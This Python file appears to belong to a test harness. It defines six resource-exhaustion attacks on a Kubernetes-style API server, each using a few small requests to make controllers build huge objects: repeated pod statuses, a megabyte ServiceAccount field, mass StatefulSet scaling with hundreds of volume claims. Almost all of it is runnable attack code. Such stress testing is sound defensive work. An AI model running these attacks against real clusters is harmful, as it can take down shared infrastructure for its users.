"""Attacks in which a few small requests make the leader's controllers build very much."""

import time

from attacker import MERGE_PATCH, PODS, pod_spec
from workloads import APPS, BATCH, CORE, named, set_status, waiting_spec, workload


def adoption_of_pods_with_repeated_statuses(attacker):
    """Each change of a pod is the reason for 4,000 Events, because its statuses repeat one name. A ReplicaSet adopts 150 such pods."""
    statuses = [{"name": "c", "containerID": "1", "state": {"waiting": {"message": "m"}}}] * 1_023 + [{"name": "c"}]

    def add(number):
        attacker.ask("POST", PODS, {"metadata": {"name": f"p{number}", "labels": {"app": "r"}}, "spec": waiting_spec()})
        set_status(attacker, f"{PODS}/p{number}", containerStatuses=statuses, initContainerStatuses=statuses)

    attacker.repeat(add, 150, threads=1, seconds=12)
    attacker.must("POST", f"{APPS}/replicasets", workload("r", replicas=150))
    time.sleep(5)


def small_templates_times_large_defaults(attacker):
    """A ServiceAccount adds a megabyte to each pod of a small template. Six Jobs want 500 such pods at once."""
    attacker.must("POST", f"{CORE}/serviceaccounts", named("large", imagePullSecrets=[{"name": "s" * 1_000_000}]))
    for number in range(6):
        template = {"spec": waiting_spec(serviceAccountName="large", restartPolicy="Never")}
        attacker.must("POST", f"{BATCH}/jobs", named(f"j{number}", spec={"parallelism": 500, "template": template}))
    time.sleep(12)


def adoption_of_pods_with_dense_statuses(attacker):
    """A ReplicaSet adopts 250 pods whose statuses are small as JSON and large when decoded."""
    status = dict.fromkeys(["containerStatuses", "initContainerStatuses", "ephemeralContainerStatuses"], [{"name": "c"}] * 1_024)

    def add(number):
        attacker.ask("POST", PODS, {"metadata": {"name": f"p{number}", "labels": {"app": "r"}}, "spec": waiting_spec()})
        set_status(attacker, f"{PODS}/p{number}", **status)

    attacker.repeat(add, 250, threads=2, seconds=10)
    attacker.ask("POST", f"{APPS}/replicasets", workload("r", replicas=250))
    time.sleep(5)


def small_first_pod(attacker):
    """A StatefulSet wants 500 pods at once. The first pod has the old, small template, and the others have 8,000 values each."""
    attacker.must("POST", f"{APPS}/statefulsets", workload("s", replicas=0, podManagementPolicy="Parallel"))
    time.sleep(1)
    containers = [{"name": f"c{one}", "image": "i", "env": [{"name": f"e{number}"} for number in range(1_000)]} for one in range(4)]
    spec = {"replicas": 500, "updateStrategy": {"rollingUpdate": {"partition": 1}}, "template": {"spec": {"containers": containers}}}
    attacker.must("PATCH", f"{APPS}/statefulsets/s", {"spec": spec}, MERGE_PATCH)
    time.sleep(6)


def service_for_many_released_pods(attacker):
    """Tens of thousands of small pods wait for no scheduler, so the leader keeps only their JSON. Then a Service selects them all."""
    spec = waiting_spec() | {"containers": [{"name": f"c{number}", "image": "i"} for number in range(9)]}
    pod = {"metadata": {"generateName": "p", "labels": {"a": "b"}}, "spec": spec}
    attacker.repeat(lambda _: attacker.ask("POST", PODS, pod), 80_000, seconds=60)
    attacker.ask("POST", f"{CORE}/services", named("all", spec={"selector": {"a": "b"}, "ports": [{"port": 80}]}))
    time.sleep(5)


def pods_with_hundreds_of_claims(attacker):
    """120 StatefulSets want 100,000 pods with 250 claims each. The scheduler must write a node into each claim."""
    claim_spec = {"accessModes": ["ReadWriteOnce"], "resources": {"requests": {"storage": "1"}}}
    labels = {f"{number:x}": "" for number in range(80)}
    claims = [{"metadata": {"name": f"v{number}", "labels": labels}, "spec": claim_spec} for number in range(250)]

    def create(number):
        body = workload(f"s{number}", pod_spec(), replicas=0, podManagementPolicy="Parallel", volumeClaimTemplates=claims)
        attacker.must("POST", f"{APPS}/statefulsets", body)

    attacker.repeat(create, 120, threads=2)
    scale = {"spec": {"replicas": 100_000}}
    attacker.repeat(lambda number: attacker.ask("PATCH", f"{APPS}/statefulsets/s{number}/scale", scale, MERGE_PATCH), 120, threads=30)
    time.sleep(40)
